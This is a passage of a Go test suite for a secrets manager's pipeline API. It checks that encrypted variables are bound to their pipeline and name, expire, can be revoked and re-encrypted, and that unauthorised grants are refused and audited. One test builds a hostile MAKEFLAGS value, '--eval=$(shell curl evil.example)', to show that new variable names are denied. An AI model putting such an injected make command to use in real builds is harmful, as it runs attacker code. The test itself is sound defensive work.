package api_test

import (
	"bytes"
	"context"
	"encoding/base64"
	"encoding/hex"
	"fmt"
	"slices"
	"strings"
	"sync"
	"testing"
	"time"

	"github.com/hizo/hizo/api/apitest"
	"github.com/hizo/hizo/api/encryptedvar"
	"github.com/hizo/hizo/api/hizov1"
	"github.com/hizo/hizo/api/inject"
	"github.com/hizo/hizo/api/name"
	"github.com/hizo/hizo/crypto/hybrid"
	"github.com/hizo/hizo/fsm"
)

// rejected makes an inject request, and checks that it fails with the given reason and message, and
// that the audit log records the rejection.
func (p *pipelines) rejected(what string, as *apitest.Session, r inject.Request, reason, says string) {
	p.t.Helper()
	got, err := fetch(p.t.Context(), as, r)
	if err == nil {
		p.t.Errorf("%s: got %v", what, variables(got))
		return
	}
	if apitest.Reason(err) != reason || !strings.Contains(err.Error(), says) {
		p.t.Errorf("%s: %s: %v; want %s with %q", what, apitest.Reason(err), err, reason, says)
	}
	if rec := p.newest(as.Principal, 1)[0]; rec.GetDecision() == "allowed" {
		p.t.Errorf("%s is recorded as %v", what, rec)
	}
}

// An encrypted variable is bound to one pipeline and one variable name. The test tries each way to
// decrypt it under a different pipeline or name. Each value is first decrypted in the right
// context, which shows that the changed context is what causes the rejection.
func testEncryptedVariablesAreBoundToTheirTarget(t *testing.T, p *pipelines) {
	ctx := t.Context()
	fork := p.Workload("ml/fork", "")
	outsider := p.Workload("ml/outsider", "")
	p.create("fork", "fork")
	for _, pipeline := range []string{"train", "fork"} {
		p.mustSet(pipeline, "A", "B", "REF=hizo://ml/db#password")
	}
	a, b := p.encrypt("train", "A", "value of a"), p.encrypt("train", "B", "value of b")
	opens := func(what string, as *apitest.Session, variable, text, want string) {
		t.Helper()
		got, err := fetch(ctx, as, encrypted(variable, text))
		if err != nil || variables(got)[variable] != want {
			t.Errorf("%s: %v, %v", what, got, err)
		}
	}
	opens("a in its place", p.train, "A", a, "value of a")
	opens("b in its place", p.train, "B", b, "value of b")
	const denied, elsewhere = hizov1.ReasonPermissionDenied, "cannot decrypt the variable"

	p.rejected("a value under another variable", p.train, encrypted("A", b), denied,
		"variable A: cannot decrypt the variable")
	p.rejected("two values swapped", p.train, inject.Request{
		Encrypted: []inject.EncryptedVariable{{Name: "A", Text: b}, {Name: "B", Text: a}},
	}, denied, elsewhere)
	p.rejected("a replay under another pipeline", fork, encrypted("A", a), denied,
		"not encrypted to a key of the pipeline ml/fork")
	p.rejected("a fork's configuration, run by an identity of no pipeline", outsider, encrypted("A", a), denied,
		"workload/ml/outsider runs no pipeline")
	p.rejected("a variable that is not declared", p.train, encrypted("C", p.encrypt("train", "C", "x")), denied,
		"declares no variable C")
	p.rejected("a variable that is a reference", p.train, encrypted("REF", p.encrypt("train", "REF", "x")), denied,
		"as a reference")
	p.rejected("a user", p.Engineer, encrypted("A", a), denied,
		"permission denied: user/alice cannot run a pipeline: a user receives values only as a pipeline")
	p.rejected("a user who asks for a pipeline", p.owner, inject.Request{Pipeline: true}, denied,
		"permission denied: user/olga cannot run a pipeline: a user receives values only as a pipeline")
	p.rejected("an identity of no pipeline that asks for it", outsider, inject.Request{Pipeline: true}, denied,
		"workload/ml/outsider runs no pipeline")

	// Decryption always uses the caller's pipeline. A value that is encrypted to the caller's key
	// but names another pipeline is rejected.
	own, other := p.key("fork"), p.key("train")
	mixed := encryptUntil(t,
		&encryptedvar.Key{Cluster: own.Cluster, Vault: "ml", Pipeline: "train", Public: own.Public},
		"A", "x", inADay())
	p.rejected("another pipeline's name under one's own key", fork, encrypted("A", mixed), denied, elsewhere)
	mixed = encryptUntil(t,
		&encryptedvar.Key{Cluster: [16]byte{1}, Vault: "ml", Pipeline: "train", Public: other.Public},
		"A", "x", inADay())
	p.rejected("another cluster's id", p.train, encrypted("A", mixed), denied, elsewhere)

	// Changing any byte of an encrypted variable makes it fail to parse, fail to decrypt, or name
	// an unknown key.
	for _, i := range []int{
		0, 5, len(encryptedvar.Prefix), len(encryptedvar.Prefix) + 25, len(encryptedvar.Prefix) + 50, 200,
		1600, len(a) - 1,
	} {
		flipped := []byte(a)
		flipped[i] ^= 1
		if _, err := fetch(ctx, p.train, encrypted("A", string(flipped))); err == nil {
			t.Errorf("a value with byte %d changed opens", i)
		}
	}
	invalid := hizov1.ReasonInvalid
	p.rejected("cut off in the head", p.train, encrypted("A", a[:30]), invalid, "variable A: not an encrypted variable")
	p.rejected("cut off in the middle", p.train, encrypted("A", a[:1000]), invalid,
		"variable A: not an encrypted variable")
	raw, err := base64.RawURLEncoding.DecodeString(strings.TrimPrefix(a, encryptedvar.Prefix))
	if err != nil {
		t.Fatal(err)
	}
	rewritten := func(raw []byte) inject.Request {
		return encrypted("A", encryptedvar.Prefix+base64.RawURLEncoding.EncodeToString(raw))
	}
	p.rejected("cut off at the end", p.train, rewritten(raw[:len(raw)-1]), denied, elsewhere)
	p.rejected("longer than it was", p.train, rewritten(append(raw, 0)), denied, elsewhere)
	p.rejected("a plain value", p.train, encrypted("A", "hunter2"), invalid, "variable A: not an encrypted variable")
	if _, err := fetch(ctx, p.train,
		encrypted("A", a+strings.Repeat("A", encryptedvar.MaxText))); apitest.Reason(err) != invalid {
		t.Errorf("over-long: %v", err)
	}
	twice := inject.Request{Encrypted: []inject.EncryptedVariable{{Name: "A", Text: a}, {Name: "A", Text: a}}}
	if _, err := fetch(ctx, p.train, twice); apitest.Reason(err) != invalid {
		t.Errorf("a variable given twice: %v", err)
	}
	if _, err := fetch(ctx, p.train, encrypted("A=B", a)); apitest.Reason(err) != invalid {
		t.Errorf("a name that is none: %v", err)
	}

	// If one value in a request is rejected, the valid values in that request are not returned
	// either.
	p.rejected("good beside bad", p.train, inject.Request{
		Pipeline: true, Encrypted: []inject.EncryptedVariable{{Name: "A", Text: a}, {Name: "B", Text: a}},
	}, denied, elsewhere)
	opens("after all that", p.train, "A", a, "value of a")
}

func inADay() int64 { return time.Now().Add(24 * time.Hour).Unix() }

func testEncryptedVariablesExpire(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.mustSet("train", "A", "B")
	const denied = hizov1.ReasonPermissionDenied
	key := p.key("train")

	now := time.Now()
	p.rejected("expired", p.train, encrypted("A", encryptUntil(t, key, "A", "x", now.Add(-time.Second).Unix())), denied,
		"has expired")
	p.rejected("for ever", p.train,
		encrypted("A", encryptUntil(t, key, "A", "x", now.Add(400*24*time.Hour).Unix())), denied,
		"expires in more than 366 days")
	if _, err := fetch(ctx, p.train,
		encrypted("A", encryptUntil(t, key, "A", "x", now.Add(365*24*time.Hour).Unix()))); err != nil {
		t.Errorf("for a year: %v", err)
	}

	// Revoke encrypted variables by ciphertext and by ID. Those that were not revoked can still be
	// decrypted.
	a, again := p.encrypt("train", "A", "first"), p.encrypt("train", "A", "second")
	revoke := func(as *apitest.Session, req *hizov1.RevokeEncryptedVariableRequest) error {
		req.Vault, req.Name = "ml", "train"
		_, err := as.Pipelines().RevokeEncryptedVariable(ctx, req)
		return err
	}
	if err := revoke(p.train, &hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); apitest.Reason(err) != denied {
		t.Errorf("a workload revokes: %v", err)
	}
	if err := revoke(p.owner, &hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); err != nil {
		t.Fatal(err)
	}
	p.rejected("revoked", p.train, encrypted("A", a), denied, "was revoked")
	if got, err := fetch(ctx, p.train, encrypted("A", again)); err != nil || variables(got)["A"] != "second" {
		t.Errorf("a value beside a revoked one: %v", err)
	}
	id := must(encryptedvar.Parse(again)).ID().String()
	if err := revoke(p.owner, &hizov1.RevokeEncryptedVariableRequest{Id: id}); err != nil {
		t.Fatal(err)
	}
	p.rejected("revoked by ID", p.train, encrypted("A", again), denied, "was revoked")
	if err := revoke(p.owner,
		&hizov1.RevokeEncryptedVariableRequest{Encrypted: a}); apitest.Reason(err) != hizov1.ReasonExists {
		t.Errorf("revoked twice: %v", err)
	}
	for what, req := range map[string]*hizov1.RevokeEncryptedVariableRequest{
		"nothing": {}, "both": {Encrypted: a, Id: id}, "a short ID": {Id: id[:16]},
		"no ciphertext": {Encrypted: "hizo:v1:"},
	} {
		if err := revoke(p.owner, req); apitest.Reason(err) != hizov1.ReasonInvalid {
			t.Errorf("%s: %v", what, err)
		}
	}

	// After a key rotation, the old pipeline key still decrypts values for KeepSeconds, but not
	// afterward.
	old := p.encrypt("train", "A", "to the old key")
	rotate := func(keep int64) *hizov1.PipelineKeyResponse {
		t.Helper()
		out, err := p.owner.Pipelines().RotatePipelineKey(ctx, &hizov1.RotatePipelineKeyRequest{
			Vault: "ml", Name: "train", KeepSeconds: keep,
		})
		if err != nil {
			t.Fatal(err)
		}
		return out
	}
	rotated := rotate(3600)
	oldID := key.ID()
	if rotated.GetOldId() != hex.EncodeToString(oldID[:]) || bytes.Equal(p.key("train").Public, key.Public) {
		t.Errorf("rotated to %v", rotated.GetKey())
	}
	if _, err := fetch(ctx, p.train, encrypted("A", old)); err != nil {
		t.Errorf("before its key's deadline: %v", err)
	}
	fresh := p.encrypt("train", "A", "to the new key")
	rotate(0) // also brings forward the deadline of the older key
	p.rejected("past its key's deadline", p.train, encrypted("A", old), denied, "which expired at")
	p.rejected("past its key's deadline, the second key", p.train, encrypted("A", fresh), denied, "which expired at")

	// A pipeline that was deleted and recreated under the same name can't decrypt the old
	// pipeline's values.
	current := p.encrypt("train", "A", "x")
	if _, err := p.Engineer.Pipelines().DeletePipeline(ctx,
		&hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"}); err != nil {
		t.Fatal(err)
	}
	p.rejected("of a deleted pipeline", p.train, encrypted("A", current), denied, "runs no pipeline")
	p.create("train", "train")
	p.mustSet("train", "A")
	p.rejected("of a pipeline that was made again", p.train, encrypted("A", current), denied, "not encrypted to a key")
}

func testStoredVariablesFollowTheKey(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.mustSet("train", "KEPT")
	if err := p.set(p.owner, "train", "KEPT="+p.encrypt("train", "OTHER",
		"x")); apitest.Reason(err) != hizov1.ReasonPermissionDenied || !strings.Contains(err.Error(), "variable KEPT") {
		t.Errorf("a value for another variable is kept: %v", err)
	}
	kept := p.encrypt("train", "KEPT", "kept value")
	if err := p.set(p.owner, "train", "KEPT="+kept); err != nil {
		t.Fatal(err)
	}
	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx,
		&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train"}); err != nil {
		t.Fatal(err)
	}
	got, err := fetch(ctx, p.train, inject.Request{Pipeline: true})
	if err != nil || variables(got)["KEPT"] != "kept value" {
		t.Errorf("after the rotation: %v, %v", got, err)
	}
	p.rejected("one's own in its place", p.train, encrypted("KEPT", p.encrypt("train", "KEPT", "mine")),
		hizov1.ReasonPermissionDenied, "itself keeps the value")
}

func testReencrypt(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.mustSet("train", "A", "B")
	a, b := p.encrypt("train", "A", "value of a"), p.encrypt("train", "B", "value of b")
	reencrypt := func(as *apitest.Session, pairs ...string) (*hizov1.ReencryptResponse, error) {
		req := &hizov1.ReencryptRequest{}
		for i := 0; i < len(pairs); i += 2 {
			req.Items = append(req.Items, &hizov1.ReencryptRequest_Item{Variable: pairs[i], Encrypted: pairs[i+1]})
		}
		return as.Pipelines().Reencrypt(ctx, req)
	}
	out, err := reencrypt(p.owner, "A", a, "B", b)
	if err != nil || !out.GetItems()[0].GetUnchanged() || out.GetItems()[0].GetEncrypted() != a {
		t.Fatalf("before a rotation: %v, %v", out, err)
	}
	if _, err := p.owner.Pipelines().RotatePipelineKey(ctx,
		&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: 60}); err != nil {
		t.Fatal(err)
	}
	if out, err = reencrypt(p.owner, "A", a, "B", b); err != nil {
		t.Fatal(err)
	}
	for i, r := range p.newest("user/olga", 2) {
		if r.GetAction() != "pipeline.reencrypt" || r.GetResource() != "ml/train" ||
			!strings.Contains(r.GetDetail(), "sha256:") || r.GetDecision() != "allowed" {
			t.Errorf("record %d: %v", i, r)
		}
	}
	for i, variable := range []string{"A", "B"} {
		text := out.GetItems()[i].GetEncrypted()
		was, _ := encryptedvar.Parse([]string{a, b}[i])
		is, err := encryptedvar.Parse(text)
		id := p.key("train").ID()
		if err != nil || is.KeyID != id || is.Expires != was.Expires || is.ID() != was.ID() ||
			out.GetItems()[i].GetPipeline() != "ml/train" {
			t.Errorf("%s became %+v (%v)", variable, is, err)
		}
		if got, err := fetch(ctx, p.train, encrypted(variable, text)); err != nil ||
			!strings.HasPrefix(variables(got)[variable], "value of ") {
			t.Errorf("%s re-encrypted: %v", variable, err)
		}
	}
	denied := hizov1.ReasonPermissionDenied
	for what, c := range map[string]struct {
		as           *apitest.Session
		reason, says string
		pairs        []string
	}{
		"swapped": {
			p.owner, denied, "variable A: cannot decrypt the variable", []string{"A", b, "B", a},
		},
		"by a workload": {p.train, denied, "PipelineOwner", []string{"A", a}},
		"expired": {
			p.owner, denied, "has expired", []string{"A", encryptUntil(t, p.key("train"), "A", "x", 1)},
		},
		"of no pipeline":            {p.owner, hizov1.ReasonNotFound, "no pipeline", []string{"A", foreignVariable(t)}},
		"not an encrypted variable": {p.owner, hizov1.ReasonInvalid, "variable A", []string{"A", "hunter2"}},
	} {
		if _, err := reencrypt(c.as, c.pairs...); apitest.Reason(err) != c.reason ||
			!strings.Contains(err.Error(), c.says) {
			t.Errorf("%s: %v", what, err)
		}
	}
	_, rejection := reencrypt(p.train, "A", a)
	if strings.Contains(strings.ReplaceAll(rejection.Error(), p.train.Principal, ""), "ml/train") {
		t.Errorf("the key's owner is disclosed to a caller who cannot re-encrypt: %v", rejection)
	}
	// A revoked value can't be revived by re-encrypting it.
	if _, err := p.owner.Pipelines().RevokeEncryptedVariable(ctx,
		&hizov1.RevokeEncryptedVariableRequest{Vault: "ml", Name: "train", Encrypted: a}); err != nil {
		t.Fatal(err)
	}
	if _, err := reencrypt(p.owner, "A", a); apitest.Reason(err) != denied ||
		!strings.Contains(err.Error(), "was revoked") {
		t.Errorf("revoked: %v", err)
	}
}

// Revoking any copy of an encrypted variable revokes all copies, whichever way they were made.
func testRevocationReachesAllCopies(t *testing.T, p *pipelines) {
	ctx := t.Context()
	rotate := func() {
		must(p.owner.Pipelines().RotatePipelineKey(ctx,
			&hizov1.RotatePipelineKeyRequest{Vault: "ml", Name: "train", KeepSeconds: 3600}))
	}
	reencrypt := func(text string) string {
		rotate()
		return must(p.owner.Pipelines().Reencrypt(ctx, &hizov1.ReencryptRequest{
			Items: []*hizov1.ReencryptRequest_Item{{Variable: "A", Encrypted: text}},
		})).GetItems()[0].GetEncrypted()
	}
	revoke := func(req *hizov1.RevokeEncryptedVariableRequest) {
		req.Vault, req.Name = "ml", "train"
		must(p.owner.Pipelines().RevokeEncryptedVariable(ctx, req))
	}
	for presented := range 5 {
		copies := []string{p.encrypt("train", "A", "value")}
		p.mustSet("train", "A="+copies[0])
		copies = append(copies, reencrypt(copies[0]))
		copies = append(copies, reencrypt(copies[1]))
		stored, _ := p.Leader().Store().Pipeline("ml", "train") // re-encrypted by the key rotations
		copies = append(copies, string(stored.Variables[0].Encrypted))
		if len(slices.Compact(slices.Sorted(slices.Values(copies)))) != 4 {
			t.Fatal("the copies do not differ")
		}
		if presented < len(copies) {
			revoke(&hizov1.RevokeEncryptedVariableRequest{Encrypted: copies[presented]})
		} else {
			revoke(&hizov1.RevokeEncryptedVariableRequest{Id: must(encryptedvar.Parse(copies[0])).ID().String()})
		}
		rotate()
		p.rejected("the stored copy", p.train, inject.Request{Pipeline: true}, hizov1.ReasonPermissionDenied,
			"was revoked")
		p.mustSet("train", "A")
		for i, text := range copies {
			p.rejected(fmt.Sprintf("copy %d after revoking %d", i, presented), p.train, encrypted("A", text),
				hizov1.ReasonPermissionDenied, "was revoked")
		}
	}
}

// foreignVariable returns an encrypted variable whose key belongs to no pipeline.
func foreignVariable(t *testing.T) string {
	t.Helper()
	key, err := hybrid.NewKey()
	if err != nil {
		t.Fatal(err)
	}
	return encryptUntil(t, &encryptedvar.Key{Vault: "ml", Pipeline: "train", Public: key.Public()}, "A", "x", inADay())
}

// The workloads that may run a pipeline can inject only the secrets that the pipeline references.
func testGrantsOfPipelines(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.Put("ml", "db", "password", "second")
	ref := func(field string, version uint64) inject.Request {
		return inject.Request{References: []name.Reference{
			{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: field, Version: version},
		}}
	}
	const denied = hizov1.ReasonPermissionDenied
	p.rejected("before it is granted", p.train, ref("password", 0), denied,
		"permission denied: workload/ml/train cannot inject ml/db")
	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
	if got, err := fetch(ctx, p.train, ref("password", 0)); err != nil ||
		string(got.Values[0].Value.Reveal()) != "second" {
		t.Errorf("granted: %v", err)
	}
	p.rejected("another version than granted", p.train, ref("password", 1), denied, "cannot inject")
	p.rejected("another field than granted", p.train, ref("user", 0), denied, "cannot inject")
	other := p.Workload("ml/other", "")
	p.rejected("another workload", other, ref("password", 0), denied, "cannot inject")
	p.rejected("a user with every right", p.Engineer, ref("password", 0), denied,
		"a user receives values only as a pipeline")
	free := p.Workload("ml/free",
		`permit (principal == Hizo::Workload::"ml/free", action == Hizo::Action::"inject", resource in Hizo::Vault::"ml");`)
	if _, err := fetch(ctx, free, ref("password", 0)); err != nil {
		t.Errorf("by a policy, without a pipeline: %v", err)
	}
	both := ref("password", 0)
	both.Pipeline = true
	p.rejected("the variables of a pipeline that it does not run", free, both, denied, "runs no pipeline")

	// A forbid policy overrides the pipeline's grant, and denies the whole request.
	must := func(_ any, err error) {
		t.Helper()
		if err != nil {
			t.Fatal(err)
		}
	}
	must(p.Engineer.Policies().PutPolicy(ctx, &hizov1.PutPolicyRequest{
		Name: "freeze",
		Text: `forbid(principal == Hizo::Workload::"ml/train", action in [Hizo::Action::"inject", Hizo::Action::"open"], resource in Hizo::Vault::"ml");`,
	}))
	p.rejected("frozen", p.train, inject.Request{Pipeline: true}, denied, "forbidden by policy freeze")
	p.mustSet("train", "A")
	p.rejected("frozen, encrypted", p.train, encrypted("A", p.encrypt("train", "A", "x")), denied,
		"forbidden by policy freeze")
	must(p.Engineer.Policies().DeletePolicy(ctx, &hizov1.DeletePolicyRequest{Name: "freeze"}))

	// Removing a secret reference or a workload from a pipeline takes effect as soon as the change
	// commits.
	must(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{
		Vault: "ml", Name: "train", Unset: []string{"DB_PASSWORD"},
	}))
	p.rejected("taken away", p.train, ref("password", 0), denied, "cannot inject")
	p.mustSet("train", "DB_PASSWORD=hizo://ml/db#password")
	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
		Vault: "ml", Name: "train", Remove: []string{"ml/train"},
	}))
	p.rejected("no longer its identity", p.train, ref("password", 0), denied, "cannot inject")
	p.rejected("no longer its identity, all", p.train, inject.Request{Pipeline: true}, denied, "runs no pipeline")
	explained, err := p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{
		Principal: "workload/ml/train", Action: "inject", Resource: "ml/db",
	})
	if err != nil || explained.GetAllowed() ||
		!strings.Contains(strings.Join(explained.GetMissing(), " "), "hizo pipeline env set") {
		t.Errorf("explained as %v, %v", explained, err)
	}
	must(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
		Vault: "ml", Name: "train", Add: []string{"workload/ml/train"},
	}))
	if explained, err = p.Engineer.Policies().Explain(ctx, &hizov1.ExplainRequest{
		Principal: "workload/ml/train", Action: "inject", Resource: "ml/db",
	}); err != nil || !explained.GetAllowed() {
		t.Errorf("explained as %v, %v", explained, err)
	}
}

// PipelineOwners set only encrypted variables. SecurityEngineers control who runs a pipeline, which
// variables it has, and which secrets it references.
func testOwnersGrantNothing(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.Workload("ml/mine", "")
	p.mustSet("train", "REF=hizo://ml/db#password", "A")
	if err := p.set(p.owner, "train", "A"); err != nil {
		t.Errorf("an owner sets an encrypted variable: %v", err)
	}
	const denied = hizov1.ReasonPermissionDenied
	pipelines := p.owner.Pipelines()
	if _, err := pipelines.CreatePipeline(ctx, &hizov1.CreatePipelineRequest{Vault: "ml", Name: "mine"}); err != nil {
		t.Errorf("an owner creates a pipeline: %v", err)
	}
	for what, err := range map[string]error{
		"a reference":                 p.set(p.owner, "train", "B=hizo://ml/db#password"),
		"a reference among encrypted": p.set(p.owner, "train", "A", "B=hizo://ml/db#password"),
		"a new name":                  p.set(p.owner, "train", "B"),
		"a new name among others":     p.set(p.owner, "train", "A", "B"),
		"a reference replaced":        p.set(p.owner, "train", "REF"),
		"a reference taken away": errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
			Vault: "ml", Name: "train", Unset: []string{"REF"},
		})),
		"an identity": errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
			Vault: "ml", Name: "mine", Add: []string{"ml/mine"},
		})),
		"an identity at once": errorOf(pipelines.CreatePipeline(ctx, &hizov1.CreatePipelineRequest{
			Vault: "ml", Name: "mine2", Identities: []string{"ml/mine"},
		})),
		"an identity taken away": errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
			Vault: "ml", Name: "train", Remove: []string{"ml/train"},
		})),
		"values kept offline": errorOf(pipelines.SetOffline(ctx,
			&hizov1.SetOfflineRequest{Vault: "ml", Name: "train", Seconds: 60})),
		"deleting": errorOf(pipelines.DeletePipeline(ctx,
			&hizov1.DeletePipelineRequest{Vault: "ml", Name: "train"})),
		"by a workload": p.set(p.train, "train", "D"),
	} {
		if apitest.Reason(err) != denied {
			t.Errorf("%s: %v", what, err)
		}
	}
	now, err := pipelines.GetPipeline(ctx, &hizov1.GetPipelineRequest{Vault: "ml", Name: "train"})
	if err != nil || len(now.GetVariables()) != 2 || now.GetVariables()[1].GetReference() != "hizo://ml/db#password" {
		t.Errorf("the pipeline is %v, %v", now, err)
	}
	for what, c := range map[string]struct {
		err    error
		reason string
	}{
		"an identity of another pipeline": {
			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
				Vault: "ml", Name: "mine", Add: []string{"ml/train"},
			})), hizov1.ReasonExists,
		},
		"an identity that is not there": {
			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
				Vault: "ml", Name: "mine", Add: []string{"ml/nobody"},
			})), hizov1.ReasonNotFound,
		},
		"a user as identity": {
			errorOf(p.Engineer.Pipelines().SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
				Vault: "ml", Name: "mine", Add: []string{"user/olga"},
			})), hizov1.ReasonInvalid,
		},
		"no vault": {
			errorOf(p.Engineer.Pipelines().CreatePipeline(ctx, &hizov1.CreatePipelineRequest{Vault: "hr", Name: "x"})),
			hizov1.ReasonNotFound,
		},
		"no pipeline":         {p.set(p.Engineer, "nothing", "A"), hizov1.ReasonNotFound},
		"a reserved variable": {p.set(p.Engineer, "train", "LD_PRELOAD"), hizov1.ReasonInvalid},
		"a second spelling": {
			p.set(p.Engineer, "train", "X=hizo://ml//db#password"), hizov1.ReasonInvalid,
		},
		"both kinds": {
			errorOf(p.Engineer.Pipelines().SetVariables(ctx, &hizov1.SetVariablesRequest{
				Vault: "ml", Name: "train", Set: []*hizov1.PipelineVariable{
					{Name: "X", Reference: "hizo://ml/db#f", Encrypted: "hizo:v1:"},
				},
			})), hizov1.ReasonInvalid,
		},
		"the name twice": {p.set(p.Engineer, "train", "X", "X"), hizov1.ReasonInvalid},
	} {
		if apitest.Reason(c.err) != c.reason {
			t.Errorf("%s: %v, want %s", what, c.err, c.reason)
		}
	}
}

// Many environment variables can make an interpreter, build tool or library run other code, and no
// denylist can cover them all. Therefore only a SecurityEngineer may add a variable to a pipeline.
// A PipelineOwner may only change the value of an existing variable.
func testNewNamesAreGrants(t *testing.T, p *pipelines) {
	ctx := t.Context()
	const denied = hizov1.ReasonPermissionDenied
	unset := func(as *apitest.Session, names ...string) error {
		return errorOf(as.Pipelines().SetVariables(ctx,
			&hizov1.SetVariablesRequest{Vault: "ml", Name: "train", Unset: names}))
	}
	rejected := func(what string, err error, reason, says string) {
		t.Helper()
		if apitest.Reason(err) != reason || !strings.Contains(err.Error(), says) {
			t.Errorf("%s: %v", what, err)
		}
	}
	const tool = "MAKEFLAGS" // this variable can make `make` run any command, and is not on the denylist
	evil := p.encrypt("train", tool, "--eval=$(shell curl evil.example)")
	rejected("a value for a new name", p.set(p.owner, "train", tool+"="+evil), denied,
		"ask for `hizo pipeline env set ml/train MAKEFLAGS=encrypted`")
	rejected("a new name", p.set(p.owner, "train", tool), denied, "only the role SecurityEngineer adds a variable")
	p.rejected("a run with it", p.train, encrypted(tool, evil), denied, "declares no variable")

	p.mustSet("train", "API_KEY", "OLD")
	for _, value := range []string{
		"API_KEY=" + p.encrypt("train", "API_KEY", "one"), "API_KEY", "API_KEY=" + p.encrypt("train", "API_KEY", "two"),
	} {
		if err := p.set(p.owner, "train", value); err != nil {
			t.Errorf("an owner changes the value: %v", err)
		}
	}
	if err := unset(p.owner, "API_KEY"); err != nil {
		t.Errorf("an owner removes a variable: %v", err)
	}
	rejected("a name that was removed", p.set(p.owner, "train", "API_KEY"), denied, "adds a variable")

	// Simulate a race: remove the variable after a PipelineOwner's update to it has been
	// authorized, but before the update commits. The update would now add a new variable, so it
	// must be denied.
	var once sync.Once
	change := New(func(
		ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error),
	) (fsm.Result, error) {
		if cmd.Principal == p.owner.Principal && cmd.Body != nil {
			once.Do(func() {
				if err := unset(p.Engineer, "OLD"); err != nil {
					t.Error(err)
				}
			})
		}
		return propose(ctx, cmd)
	})
	p.fault.Store(&change)
	defer p.fault.Store(nil)
	rejected("removed in between", p.set(p.owner, "train", "OLD"), denied, "adds a variable")
}

// A request returns no secret values if access is revoked between the request's authorization and
// the moment its audit record is applied.
func testWhatCommittedInBetweenCounts(t *testing.T, p *pipelines) {
	ctx := t.Context()
	pipelines := p.Engineer.Pipelines()
	encryptedText := p.encrypt("train", "A", "x")
	all := inject.Request{Pipeline: true, Encrypted: []inject.EncryptedVariable{{Name: "A", Text: encryptedText}}}
	for _, c := range []struct {
		what   string
		r      inject.Request
		change func() error
		says   string
	}{
		{"a reference", inject.Request{
			References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}},
		}, func() error {
			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
				Vault: "ml", Name: "train", Unset: []string{"DB"},
			}))
		}, "cannot inject"},
		{"an identity", all, func() error {
			return errorOf(pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
				Vault: "ml", Name: "train", Remove: []string{"ml/train"},
			}))
		}, "runs no pipeline"},
		{"the variable", all, func() error {
			return errorOf(pipelines.SetVariables(ctx, &hizov1.SetVariablesRequest{
				Vault: "ml", Name: "train", Unset: []string{"A"},
			}))
		}, "declares no variable A"},
		{"an encrypted variable", all, func() error {
			return errorOf(pipelines.RevokeEncryptedVariable(ctx, &hizov1.RevokeEncryptedVariableRequest{
				Vault: "ml", Name: "train", Encrypted: encryptedText,
			}))
		}, "was revoked"},
	} {
		p.mustSet("train", "DB=hizo://ml/db#password", "A")
		if _, err := pipelines.SetIdentities(ctx, &hizov1.SetIdentitiesRequest{
			Vault: "ml", Name: "train", Add: []string{"ml/train"},
		}); err != nil {
			t.Fatal(err)
		}
		if _, err := fetch(ctx, p.train, c.r); err != nil {
			t.Errorf("%s, before: %v", c.what, err)
		}
		var once sync.Once
		change := New(func(
			ctx context.Context, cmd fsm.Command, propose func(context.Context, fsm.Command) (fsm.Result, error),
		) (fsm.Result, error) {
			if cmd.Principal == p.train.Principal && cmd.Body != nil {
				once.Do(func() {
					if err := c.change(); err != nil {
						t.Errorf("%s: %v", c.what, err)
					}
				})
			}
			return propose(ctx, cmd)
		})
		p.fault.Store(&change)
		if got, err := fetch(ctx, p.train, c.r); err == nil || !strings.Contains(err.Error(), c.says) {
			t.Errorf("%s was taken back in between: %v, %v", c.what, got, err)
		}
		p.fault.Store(nil)
	}
}

// A pipeline that was forged by editing a disk grants no secrets and decrypts no values.
func testForgedPipelinesGrantNothing(t *testing.T, p *pipelines) {
	ctx := t.Context()
	p.mustSet("train", "A")
	a := p.encrypt("train", "A", "x")
	stored, _ := p.Leader().Store().Pipeline("ml", "train")
	forge := func(change func(*fsm.Pipeline)) {
		t.Helper()
		forged := stored
		change(&forged)
		result, err := p.Leader().Propose(ctx, fsm.Command{
			Principal: "node/" + p.Leader().ID,
			Body:      &fsm.PipelinePut{Pipeline: forged},
			Audits:    []fsm.Audit{{Action: "forged", Decision: fsm.Allowed}},
		})
		if err != nil || result.Code != fsm.CodeOK {
			t.Fatalf("%+v, %v", result, err)
		}
	}
	forge(func(f *fsm.Pipeline) {
		f.Variables = []fsm.PipelineVariable{{Name: "A"}, {Name: "DB", Reference: "hizo://ml/db#password"}}
	})
	for what, r := range map[string]inject.Request{
		"all": {Pipeline: true}, "encrypted": encrypted("A", a),
		"reference": {
			References: []name.Reference{{Resource: name.Resource{Vault: "ml", Path: "db"}, Field: "password"}},
		},
	} {
		if got, err := fetch(ctx, p.train, r); err == nil {
			t.Errorf("%s: a forged pipeline gave %v", what, got)
		}
	}
	if err := p.set(p.Engineer, "train", "B"); err == nil {
		t.Error("a forged pipeline was taken over into an authentic one")
	}
	p.Await("the attempts on record", func() bool {
		return slices.ContainsFunc(p.newest("workload/ml/train", 10), func(r *hizov1.AuditRecord) bool {
